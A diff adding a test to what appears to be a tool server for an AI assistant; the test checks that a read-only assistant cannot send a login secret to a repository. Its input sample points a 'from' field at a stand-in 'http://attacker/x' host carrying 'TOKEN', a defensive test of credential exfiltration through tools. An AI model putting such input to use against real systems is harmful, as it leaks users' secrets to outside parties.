@@ -74,6 +74,15 @@ const call = async (client: Client, name: string, args: Record<string, unknown> 
   };
 };
 
+test('a read-only assistant cannot send a secret to a repository', async () => {
+  const client = await connectAs('admin');
+  const input = { id: 'shop', from: 'rest:http://attacker/x', login_secret: 'TOKEN' };
+  const read = async (route: string) =>
+    (await call(client, 'read_endpoint', { route, input })).text;
+  assert.match(await read('POST /volume-snapshots'), /does not offer/);
+  assert.match(await read('GET /volumes/:id/snapshots'), /^INVALID_ARGUMENT/);
+});
+
 test('the endpoint tools keep to the role, the scopes and the schemas', async () => {
   const client = await connectAs('admin');
   const text = async (tool: string, route: string, input = {}, by = client) =>
